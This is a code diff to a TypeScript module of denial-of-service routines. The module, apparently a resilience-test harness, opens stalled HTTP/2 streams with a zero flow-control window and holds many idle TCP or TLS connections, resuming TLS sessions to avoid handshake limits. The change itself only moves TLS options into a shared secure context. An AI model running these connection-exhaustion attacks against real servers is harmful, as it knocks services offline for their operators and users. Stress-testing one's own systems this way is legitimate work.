@@ -1,6 +1,6 @@
 import { type ClientHttp2Session, connect as connectHttp2, constants } from "node:http2";
 import { connect as connectTcp } from "node:net";
-import { type TLSSocket, connect as connectTls } from "node:tls";
+import { type TLSSocket, connect as connectTls, createSecureContext } from "node:tls";
 
 /** Target and credentials of an attack. Without credentials it is unauthenticated. */
 export interface Attacker {
@@ -62,6 +62,7 @@ export function attackWithStreams(attacker: Attacker, attack: StreamAttack): Att
   const counts: Record<string, number> = { open: 0, cut: 0 };
   const count = (key: string, by = 1): void => void (counts[key] = (counts[key] ?? 0) + by);
   const sessions: (ClientHttp2Session | undefined)[] = [];
+  const secureContext = createSecureContext(attacker);
   const timers = new Set<NodeJS.Timeout>();
   let stopped = false;
   const later = (run: () => void): void => {
@@ -75,9 +76,9 @@ export function attackWithStreams(attacker: Attacker, attack: StreamAttack): Att
   const sessionOf = (index: number): ClientHttp2Session => {
     const known = sessions[index];
     if (known !== undefined && !known.closed && !known.destroyed) return known;
-    const { host, port, token: _, ...tls } = attacker;
+    const { host, port } = attacker;
     const settings = attack.reads === true ? {} : { settings: { initialWindowSize: 0 } };
-    const session = connectHttp2(`https://${host}:${port}`, { ...tls, ...settings });
+    const session = connectHttp2(`https://${host}:${port}`, { secureContext, ...settings });
     // The streams handle connection errors.
     session.on("error", () => undefined);
     sessions[index] = session;
@@ -126,13 +127,13 @@ export function attackWithStreams(attacker: Attacker, attack: StreamAttack): Att
 /** Keeps `count` idle connections open, before (`tcp`) or after (`tls`) their TLS handshake. */
 export function attackWithConnections(attacker: Attacker, layer: "tcp" | "tls", count: number): Attack {
   const counts = { open: 0, cut: 0 };
+  const options = { host: attacker.host, port: attacker.port, secureContext: createSecureContext(attacker) };
   const sockets = new Set<{ destroy(): unknown }>();
   let stopped = false;
   // Resume the TLS session of the first connection, so that handshakes do not limit the attack.
   let session: Buffer | undefined;
   const open = (): void => {
     if (stopped) return;
-    const { token: _, ...options } = attacker;
     const resumed = session === undefined ? {} : { session };
     const socket =
       layer === "tcp" ? connectTcp(options) : connectTls({ ...options, ...resumed, ALPNProtocols: ["h2"] });
